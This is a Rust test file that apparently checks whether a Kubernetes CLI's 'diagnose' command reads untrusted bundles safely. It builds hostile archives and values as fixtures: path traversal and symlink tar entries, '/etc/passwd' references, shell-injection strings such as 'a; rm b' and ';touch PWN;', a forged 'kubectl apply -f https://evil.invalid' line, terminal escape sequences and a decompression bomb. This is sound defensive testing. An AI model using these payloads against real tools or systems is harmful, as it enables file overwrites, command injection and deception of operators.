//! A bundle may come from anywhere. `diagnose` checks that reading it runs no program and writes no
//! file.

use std::collections::BTreeMap;
use std::io::Write as _;

use flate2::Compression;
use flate2::write::GzEncoder;
use insta::assert_snapshot;
use serde_json::{Value, json};
use tar::{EntryType, Header};

use super::{BUNDLE, diagnose, files};
use crate::cli::foreign_text::assert_no_forged_line;
use crate::doctor::{probed, without_image};
use crate::harness::objects;
use crate::harness::world::World;
use crate::upgrade::helm_records::{BUDGET, packed, with_record};

type Files = BTreeMap<String, String>;

fn genuine(world: &World) -> Files {
    world.run(&BUNDLE).assert_exit(0);
    files(world)
}

fn gzip(bytes: &[u8]) -> Vec<u8> {
    let mut gzip = GzEncoder::new(Vec::new(), Compression::fast());
    gzip.write_all(bytes).unwrap();
    gzip.finish().unwrap()
}

/// Returns an archive of these files, preceded by malicious entries aimed at whatever unpacks it.
fn pack(files: &Files) -> Vec<u8> {
    let attacks = [
        ("../../home/.profile", EntryType::Regular),
        ("b/link", EntryType::Symlink),
        ("b/pipe", EntryType::Fifo),
    ];
    let attacks = attacks.map(|(name, kind)| (name.to_owned(), kind, ""));
    let regular =
        files.iter().map(|(name, text)| (format!("./b/{name}"), EntryType::Regular, text.as_str()));
    let mut archive = tar::Builder::new(Vec::new());
    for (name, kind, text) in attacks.into_iter().chain(regular) {
        let mut header = Header::new_old();
        header.as_old_mut().name[..name.len()].copy_from_slice(name.as_bytes());
        header.set_entry_type(kind);
        header.set_size(text.len() as u64);
        header.set_cksum();
        archive.append(&header, text.as_bytes()).unwrap();
    }
    gzip(&archive.into_inner().unwrap())
}

fn with_index(files: &Files, change: impl Fn(&mut Value)) -> Files {
    let mut index: Value = serde_json::from_str(&files["bundle.json"]).unwrap();
    change(&mut index);
    with_file(files, "bundle.json", index.to_string())
}

fn with_file(files: &Files, name: &str, text: String) -> Files {
    files.clone().into_iter().chain([(name.to_owned(), text)]).collect()
}

fn error(archive: &[u8]) -> String {
    diagnose(archive, &[]).assert_exit(65).stderr.lines().next().unwrap().to_owned()
}

#[test]
fn rejects_damaged_archives() {
    let files = genuine(&without_image());
    let whole = pack(&files);
    diagnose(&whole, &[]).assert_exit(4);
    let mut flipped = whole.clone();
    flipped[whole.len() - 6] ^= 1;
    let archives = [
        Vec::new(),
        whole[..whole.len() - 1].to_vec(),
        flipped,
        gzip(&[b'x'; 2000]),
        pack(&Files::new()),
        pack(&with_file(&files, "bundle.json", "[".repeat(10_000))),
        pack(&with_index(&files, |index| *index = json!({"format": 2}))),
        pack(&with_index(&files, |index| index["doctor"][0]["file"] = "/etc/passwd".into())),
        pack(&with_index(&files, |index| index["release"]["namespaceFlag"] = "a; rm b".into())),
    ];
    assert_snapshot!(archives.map(|archive| error(&archive)).join("\n"), @"
    error: cannot read bundle `b.tar.gz`: it is damaged, incomplete or not a tar.gz archive
    error: cannot read bundle `b.tar.gz`: it is damaged, incomplete or not a tar.gz archive
    error: cannot read bundle `b.tar.gz`: it is damaged, incomplete or not a tar.gz archive
    error: cannot read bundle `b.tar.gz`: it is not a valid tar archive
    error: cannot read bundle `b.tar.gz`: it does not contain `bundle.json`
    error: cannot read bundle `b.tar.gz`: bundle.json: invalid type: sequence, expected u32 at line 1 column 1
    error: cannot read bundle `b.tar.gz`: this version of mqctl supports format 1, not 2
    error: cannot read bundle `b.tar.gz`: it does not contain `/etc/passwd`
    error: cannot read bundle `b.tar.gz`: namespace: expected 1 to 63 characters (a-z, 0-9, `-`), not starting or ending with `-`
    ");
}

#[test]
fn rejects_huge_archives() {
    let zeros = std::process::Command::new("sh")
        .args(["-c", "head -c 200000000 /dev/zero | gzip -1"])
        .output()
        .unwrap();
    let files = with_file(&genuine(&without_image()), "large", "{},".repeat(10_000));
    let repeated = with_index(&files, |index| {
        index["doctor"][0]["file"] = "large".into();
        index["doctor"] = vec![index["doctor"][0].clone(); 1000].into();
    });
    assert_snapshot!([error(&zeros.stdout), error(&pack(&repeated))].join("\n"), @"
    error: cannot read bundle `b.tar.gz`: its contents are larger than 128 MiB
    error: cannot read bundle `b.tar.gz`: parsing it would take more than 256 MiB of memory
    ");
}

#[test]
fn does_not_unpack_a_helm_record() {
    let mut files = genuine(&probed(with_record(BUDGET, "deployed")));
    let revision = json!({"info": {"status": "pending-upgrade"}, "manifest": BUDGET}).to_string();
    let record =
        json!({"metadata": {"labels": {"owner": "helm"}}, "data": {"release": packed(&revision)}});
    *files.iter_mut().find(|(name, _)| name.ends_with("get-secrets.json")).unwrap().1 =
        json!({"items": [record]}).to_string();
    let run = diagnose(&pack(&files), &[]);
    assert!(
        run.stdout.contains("3 of 3 brokers running") && !run.stdout.contains("pending"),
        "{run}"
    );
}

#[test]
fn runs_no_command_of_the_profile_or_the_index() {
    let files = genuine(&without_image());
    let profile = format!(
        "{}credentials: {{password: {{command: [kubectl, version]}}}}\n",
        files["profile.yaml"]
    );
    let files = with_index(&with_file(&files, "profile.yaml", profile), |index| {
        index["doctor"][0]["command"] = "helm uninstall prodmq".into();
    });
    let run = diagnose(&pack(&files), &["--allow-commands", "--only", "SPLIT"]).assert_exit(69);
    assert!(run.stdout.contains("read failed: helm list: not recorded in the bundle"), "{run}");
}

#[test]
fn prints_no_escape_sequences() {
    let attack = r"\u001b]52;c;eA==\u0007\u009b2J\r\u202e";
    let files = genuine(&without_image());
    let findings: Files =
        files.iter().map(|(name, text)| (name.clone(), text.replace("Back-off", attack))).collect();
    let error = with_file(&files, "bundle.json", files["bundle.json"].replace("doctor/", attack));
    for (files, flags) in [(&findings, &[][..]), (&findings, &["-o", "json"]), (&error, &[])] {
        let output = diagnose(&pack(files), flags).output();
        assert!(
            output.contains("]52;c;")
                && !output.contains(['\x1b', '\x07', '\u{9b}', '\r', '\u{202e}']),
            "{output}"
        );
    }
}

fn replaced(files: &Files, from: &str, to: &str) -> Files {
    files.iter().map(|(name, text)| (name.clone(), text.replace(from, to))).collect()
}

#[test]
fn rejects_names_that_would_add_a_command_to_a_fix() {
    let world = without_image();
    let mut claim = objects::claim("data-prodmq-0");
    claim["spec"]["volumeName"] = "pv-1".into();
    claim["metadata"]["deletionTimestamp"] = "2026-01-01T00:00:00Z".into();
    world.object("persistentvolumeclaim.data-prodmq-0", &claim);
    let files = genuine(&world);
    assert!(files["findings.txt"].contains("patch persistentvolume pv-1 --patch"), "{files:#?}");

    for name in ["pv-1;touch PWN;", "--kubeconfig=evil"] {
        assert!(
            error(&pack(&replaced(&files, "pv-1", name))).contains("is not a valid object name")
        );
    }
    let named = with_index(&files, |index| {
        index["release"]["profilePath"] = "profiles/shop;touch PWN;.yaml".into();
    });
    assert!(error(&pack(&named)).contains("is not a valid profile name"));
}

#[test]
fn keeps_each_text_on_its_line() {
    let forged = r"x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED";
    let world = probed(World::installed());
    let message =
        json!({"conditions": [{"type": "PodScheduled", "status": "False", "message": "no-room"}]});
    world.object("pod.prodmq-2", &objects::pod("prodmq-2", &message));

    assert_no_forged_line(&diagnose(&pack(&replaced(&genuine(&world), "no-room", forged)), &[]));
}

/// A context name can look like an mqctl command.
#[test]
fn the_flags_of_a_bundle_stay_inside_their_quotes() {
    let world = probed(World::installed());
    let mut claim = objects::claim("data-prodmq-0");
    claim["spec"]["volumeName"] = "pv-1".into();
    claim["metadata"]["deletionTimestamp"] = "2026-01-01T00:00:00Z".into();
    world.object("persistentvolumeclaim.data-prodmq-0", &claim);
    let files = with_index(&genuine(&world), |index| {
        index["release"]["context"] = "a mqctl status".into();
        index["release"]["contextFlag"] = ";touch PWN;".into();
        for call in index["doctor"].as_array_mut().unwrap() {
            call["command"] = call["command"]
                .as_str()
                .unwrap()
                .replace("context test", "context 'a mqctl status'")
                .into();
        }
    });
    let page = diagnose(&pack(&files), &[]).stdout;
    assert!(page.contains("kubectl --context 'a mqctl status' "), "{page}");
}
